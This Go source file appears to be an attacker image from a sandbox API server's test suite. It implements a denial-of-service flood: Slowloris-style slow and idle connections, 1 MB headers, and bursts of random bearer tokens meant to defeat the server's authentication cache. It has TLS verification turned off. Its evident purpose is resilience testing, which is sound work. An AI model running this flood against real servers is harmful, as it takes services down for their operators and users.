package main

import (
	"bufio"
	"context"
	"crypto/rand"
	"crypto/tls"
	"encoding/json"
	"errors"
	"flag"
	"fmt"
	"io"
	"net"
	"net/http"
	"strconv"
	"strings"
	"time"

	"github.com/altairalabs/omnia-sandboxes/test/images/attacker/flood"
)

const (
	// answerWithin is how long a request may take, and a connection to be opened, while the server has much to do.
	answerWithin = 30 * time.Second
	// byteEvery is the time between two bytes of a request that is sent slowly.
	byteEvery = time.Second
	// mostHeaders is a little less than Go's servers accept.
	mostHeaders = 1_000_000

	acquirePath = "/apis/sandbox.omnia/v1alpha1/namespaces/default/sandboxclaims/-/acquire"
)

// What became of connections on which nothing was answered.
const (
	closedByServer = "closed"
	heldToTheEnd   = "held"
)

// apiServer is an API server that is reached directly, by somebody without credentials.
type apiServer struct {
	address string
	dialer  *tls.Dialer
	client  *http.Client
}

// floodServer sends an API server what anybody can send who reaches it, and writes what it was answered, as JSON.
func floodServer(ctx context.Context, out io.Writer, args []string) error {
	flags := flag.NewFlagSet("flood", flag.ContinueOnError)
	during := flags.Duration("for", time.Minute, "how long")
	if err := flags.Parse(args); err != nil {
		return err
	}
	if flags.NArg() != 1 {
		return errors.New("usage: attacker flood [-for <duration>] <host:port>")
	}
	unverified := &tls.Config{InsecureSkipVerify: true} // an attacker need not know whom it talks to
	s := &apiServer{
		address: flags.Arg(0),
		dialer:  &tls.Dialer{NetDialer: &net.Dialer{Timeout: answerWithin}, Config: unverified},
		client:  &http.Client{Timeout: answerWithin, Transport: &http.Transport{TLSClientConfig: unverified, MaxIdleConnsPerHost: 10}},
	}
	return json.NewEncoder(out).Encode(flood.Run(ctx, *during, s.kinds()))
}

func (s *apiServer) kinds() []flood.Kind {
	const slowRequest = "POST " + acquirePath + " HTTP/1.1\r\nHost: server\r\nContent-Type: application/json\r\nContent-Length: 60000\r\n\r\n"
	return []flood.Kind{
		{Name: "idle connections", Workers: 2000, Pause: 20 * time.Second, Send: s.hold("")},
		{Name: "slow headers", Workers: 100, Pause: time.Second, Send: s.hold("GET / HTTP/1.1\r\nHost: ")},
		{Name: "slow bodies", Workers: 100, Pause: time.Second, Send: s.hold(slowRequest)},
		{Name: "headers of 1 MB", Workers: 2, Pause: time.Second, Opens: true, Send: s.request(func() (string, http.Header) {
			return "/", http.Header{"X-Huge": {strings.Repeat("x", mostHeaders)}}
		})},
		{Name: "unknown tokens, random paths", Workers: 3, Pause: 300 * time.Millisecond, Opens: true, Send: s.request(func() (string, http.Header) {
			return "/" + rand.Text(), unknownToken()
		})},
		{Name: "unknown tokens, acquire", Workers: 3, Pause: 300 * time.Millisecond, Opens: true, Send: s.request(func() (string, http.Header) {
			return acquirePath, unknownToken()
		})},
	}
}

// unknownToken is another one each time, so that the server has no answer to it in its cache.
func unknownToken() http.Header { return http.Header{"Authorization": {"Bearer " + rand.Text()}} }

func (s *apiServer) request(next func() (path string, header http.Header)) func(context.Context, *flood.Sender) {
	return func(ctx context.Context, sender *flood.Sender) {
		path, header := next()
		sender.Do(ctx, s.client, http.MethodPost, "https://"+s.address+path, header, []byte("{}"))
	}
}

// hold opens a connection, sends the beginning of a request and then a byte now and then, until the server closes the connection or the time is over.
// Without a beginning it sends nothing.
func (s *apiServer) hold(beginning string) func(context.Context, *flood.Sender) {
	return func(ctx context.Context, sender *flood.Sender) {
		if !sender.Pause(ctx) {
			return
		}
		conn, err := s.dialer.DialContext(ctx, "tcp", s.address)
		if err != nil {
			if ctx.Err() == nil {
				sender.Count(flood.NoAnswer)
			}
			return
		}
		defer func() { _ = conn.Close() }()
		stop := context.AfterFunc(ctx, func() { _ = conn.Close() })
		defer stop()
		if beginning != "" {
			go sendSlowly(conn, beginning)
		}
		answer, err := http.ReadResponse(bufio.NewReader(conn), nil)
		switch {
		case ctx.Err() != nil: // also with an answer: a server refuses the request that our own close cuts short
			sender.Count(heldToTheEnd)
		case err == nil:
			sender.Count(strconv.Itoa(answer.StatusCode))
			_ = answer.Body.Close()
			_, _ = io.Copy(io.Discard, conn) // The server may still wait for the rest of the request.
		default:
			sender.Count(closedByServer)
		}
	}
}

// sendSlowly ends soon after the connection is closed.
func sendSlowly(conn net.Conn, beginning string) {
	if _, err := fmt.Fprint(conn, beginning); err != nil {
		return
	}
	for range time.Tick(byteEvery) {
		if _, err := fmt.Fprint(conn, "x"); err != nil {
			return
		}
	}
}
